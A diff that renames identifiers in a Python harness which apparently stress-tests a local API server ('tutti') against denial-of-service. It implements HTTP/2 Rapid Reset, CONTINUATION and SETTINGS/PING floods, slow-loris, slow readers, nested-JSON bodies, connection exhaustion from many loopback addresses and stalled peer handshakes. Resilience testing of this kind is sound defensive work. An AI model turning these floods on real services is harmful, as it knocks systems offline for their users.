@@ -21,7 +21,7 @@ PREFACE = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"
 DATA, HEADERS, RST_STREAM, SETTINGS, PING, CONTINUATION = 0, 1, 3, 4, 6, 9
 END_STREAM, END_HEADERS = 1, 4
 START_S = 30  # timeout for the first hit
-STRANGERS = 9000  # unauthenticated connections held open
+IDLE_CONNECTIONS = 9000  # unauthenticated connections held open
 BODIES = 150  # bodies started before hits are counted
 PEERS = 400  # peer connections held open
 LIST = "/api/v1/namespaces/default/configmaps"
@@ -46,26 +46,26 @@ class Attack:
         self.until = time.monotonic() + START_S
         self.lock = threading.Lock()
         self.blows = 0
-        self.crowd = 0
-        self.kept = []
+        self.opened = 0
+        self.held = []
 
-    def going(self):
+    def is_active(self):
         return time.monotonic() < self.until
 
-    def struck(self, count=1):
+    def record_hit(self, count=1):
         with self.lock:
             if self.blows == 0:
                 self.until = time.monotonic() + self.seconds
                 print("the first blow", flush=True)
             self.blows += count
 
-    def gathered(self, enough):
+    def record_connection(self, threshold):
         """Counts one more connection. Hits are recorded only once there are `threshold`."""
         with self.lock:
-            self.crowd += 1
-            blows = 0 if self.crowd < enough else self.crowd if self.crowd == enough else 1
-        if blows:
-            self.struck(blows)
+            self.opened += 1
+            hits = 0 if self.opened < threshold else self.opened if self.opened == threshold else 1
+        if hits:
+            self.record_hit(hits)
 
     def tcp(self, source="127.0.0.1"):
         return socket.create_connection(("127.0.0.1", self.port), timeout=1,
@@ -83,19 +83,19 @@ class Attack:
         sock.sendall(PREFACE + frame(SETTINGS, 0, 0))
         return sock
 
-    def again(self, blow):
+    def repeat(self, hit):
         """Calls hit() until the attack ends, even after the server closes a connection."""
-        while self.going():
+        while self.is_active():
             try:
-                blow()
+                hit()
             except OSError:
                 time.sleep(0.01)
 
-    def threads(self, count, blow):
-        crowd = [threading.Thread(target=self.again, args=(blow,)) for _ in range(count)]
-        for thread in crowd:
+    def threads(self, count, hit):
+        workers = [threading.Thread(target=self.repeat, args=(hit,)) for _ in range(count)]
+        for thread in workers:
             thread.start()
-        for thread in crowd:
+        for thread in workers:
             thread.join()
 
     # One method per kind of attack.
@@ -104,124 +104,124 @@ class Attack:
         bodies = [b'{"a":' * 200000, b"[" * 1000000, b'{"metadata":' + b'{"labels":' * 100000,
                   b'{"data":{"k":"' + b"\\u0000" * 300000]
 
-        def blow():
+        def hit():
             with self.tls("http/1.1") as sock:
                 for body in bodies:
                     head = (f"POST {LIST} HTTP/1.1\r\nHost: 127.0.0.1\r\n"
                             "Content-Type: application/json\r\n"
                             f"Content-Length: {len(body)}\r\n\r\n")
                     sock.sendall(head.encode() + body)
-                    answer = sock.recv(4096)
-                    assert b" 4" in answer[:20], answer[:100]
-                    self.struck()
+                    response = sock.recv(4096)
+                    assert b" 4" in response[:20], response[:100]
+                    self.record_hit()
 
-        self.threads(2, blow)
+        self.threads(2, hit)
 
     def rapid_reset(self):
         block = request_block(LIST)
 
-        def blow():
+        def hit():
             with self.h2() as sock:
                 stream = 1
-                while self.going():
+                while self.is_active():
                     burst = b""
                     for _ in range(50):
                         burst += frame(HEADERS, END_STREAM | END_HEADERS, stream, block)
                         burst += frame(RST_STREAM, 0, stream, struct.pack(">I", 8))
                         stream += 2
                     sock.sendall(burst)
-                    self.struck(50)
+                    self.record_hit(50)
 
-        self.threads(2, blow)
+        self.threads(2, hit)
 
     def continuations(self):
-        def blow():
+        def hit():
             with self.h2() as sock:
                 sock.sendall(frame(HEADERS, END_STREAM, 1, request_block(LIST)))
-                while self.going():
+                while self.is_active():
                     sock.sendall(frame(CONTINUATION, 0, 1, b"\x00\x01x\x7f\x00" + b"y" * 127) * 20)
-                    self.struck(20)
+                    self.record_hit(20)
 
-        self.threads(2, blow)
+        self.threads(2, hit)
 
     def settings(self):
         burst = frame(SETTINGS, 0, 0, struct.pack(">HI", 4, 65535)) * 50 + frame(
             PING, 0, 0, b"abcdefgh") * 50
 
-        def blow():
+        def hit():
             with self.h2() as sock:
-                while self.going():
+                while self.is_active():
                     sock.sendall(burst)
-                    self.struck(100)
+                    self.record_hit(100)
 
-        self.threads(2, blow)
+        self.threads(2, hit)
 
     def slow_readers(self):
-        def blow():
+        def hit():
             sock = self.h2()
             sock.setsockopt(socket.SOL_SOCKET, socket.SO_RCVBUF, 4096)
             for stream in range(1, 41, 2):
                 sock.sendall(frame(HEADERS, END_STREAM | END_HEADERS, stream, request_block(LIST)))
-                self.struck()
-            self.kept.append(sock)
+                self.record_hit()
+            self.held.append(sock)
             time.sleep(0.2)
 
-        self.threads(3, blow)
+        self.threads(3, hit)
 
     def slow_loris(self):
         def drip():
-            for sock in list(self.kept):
+            for sock in list(self.held):
                 try:
                     sock.sendall(b"x")
-                    self.struck()
+                    self.record_hit()
                 except OSError:
-                    self.kept.remove(sock)
+                    self.held.remove(sock)
             time.sleep(0.2)
 
-        def come():
-            if len(self.kept) < 150:
-                sock = self.tls("http/1.1", "mallory" if len(self.kept) % 2 else "")
+        def connect():
+            if len(self.held) < 150:
+                sock = self.tls("http/1.1", "mallory" if len(self.held) % 2 else "")
                 sock.sendall(b"GET / HTTP/1.1\r\nX-")
-                self.kept.append(sock)
+                self.held.append(sock)
             else:
                 time.sleep(0.05)
 
-        others = threading.Thread(target=self.again, args=(drip,))
+        others = threading.Thread(target=self.repeat, args=(drip,))
         others.start()
-        self.threads(1, come)
+        self.threads(1, connect)
         others.join()
 
     def watches(self):
         block = request_block(LIST + "?watch=1")
 
-        def blow():
+        def hit():
             with self.h2() as sock:
                 sock.settimeout(0.1)
                 for stream in range(1, 401, 2):
                     sock.sendall(frame(HEADERS, END_STREAM | END_HEADERS, stream, block))
-                    self.struck()
+                    self.record_hit()
                 end = time.monotonic() + 0.5
-                while self.going() and time.monotonic() < end:
+                while self.is_active() and time.monotonic() < end:
                     try:
                         if not sock.recv(1 << 16):
                             return
                     except TimeoutError:
                         pass
 
-        self.threads(2, blow)
+        self.threads(2, hit)
 
     def connections(self):
         """Opens authenticated, anonymous and idle TCP connections in turn."""
         kinds = [lambda: self.tls("h2"), lambda: self.tls("h2", ""), self.tcp]
 
-        def blow():
+        def hit():
             sock = kinds[self.blows % len(kinds)]()
-            self.struck()
-            self.kept.append(sock)
-            if len(self.kept) > 600:
-                self.kept.pop(0).close()
+            self.record_hit()
+            self.held.append(sock)
+            if len(self.held) > 600:
+                self.held.pop(0).close()
 
-        self.threads(2, blow)
+        self.threads(2, hit)
 
     def idle_strangers(self):
         """Exceeds the limit on unauthenticated connections, from one address and from many. Some
@@ -229,17 +229,17 @@ class Attack:
         """
         hello = client_hello()
 
-        def come():
-            number = len(self.kept)
-            if number >= STRANGERS:
-                self.kept.pop(0).close()
+        def connect():
+            number = len(self.held)
+            if number >= IDLE_CONNECTIONS:
+                self.held.pop(0).close()
             sock = self.tcp(f"127.{number % 64}.0.1" if number % 2 else "127.0.0.1")
             if number % 16 == 0:
                 sock.sendall(hello)
-            self.kept.append(sock)
-            self.gathered(STRANGERS)
+            self.held.append(sock)
+            self.record_connection(IDLE_CONNECTIONS)
 
-        self.threads(2, come)
+        self.threads(2, connect)
 
     def silent_peers(self):
         """Opens connections to the peer port that stall during or after the handshake. Accepted
@@ -247,35 +247,35 @@ class Attack:
         """
         hello = client_hello()
 
-        def blow():
-            if self.crowd % 16:
+        def hit():
+            if self.opened % 16:
                 sock = self.tcp()
                 sock.sendall(hello)
             else:
                 sock = self.tls("tutti-raft/1", "admin")
-            self.kept.append(sock)
-            while len(self.kept) > PEERS and self.going():
-                self.kept = [sock for sock in self.kept if is_open(sock)]
-            self.gathered(PEERS)
+            self.held.append(sock)
+            while len(self.held) > PEERS and self.is_active():
+                self.held = [sock for sock in self.held if is_open(sock)]
+            self.record_connection(PEERS)
 
-        self.threads(1, blow)
+        self.threads(1, hit)
 
     def unfinished_bodies(self):
         """Sends incomplete bodies, sized and chunked, to the only unauthenticated POST route."""
         heads = [b"Content-Length: 2000000\r\n\r\n",
                  b"Transfer-Encoding: chunked\r\n\r\n1e8480\r\n"]
 
-        def blow():
-            number = len(self.kept)
+        def hit():
+            number = len(self.held)
             sock = self.tls("http/1.1", "", f"127.{number % 64}.0.1")
-            self.kept.append(sock)
+            self.held.append(sock)
             try:
                 sock.sendall(b"POST /tutti/v1/join HTTP/1.1\r\nHost: a\r\n" + heads[number % 2])
                 sock.sendall(b"x" * 1900000)
             finally:
-                self.gathered(BODIES)
+                self.record_connection(BODIES)
 
-        self.threads(4, blow)
+        self.threads(4, hit)
 
 
 def is_open(sock):
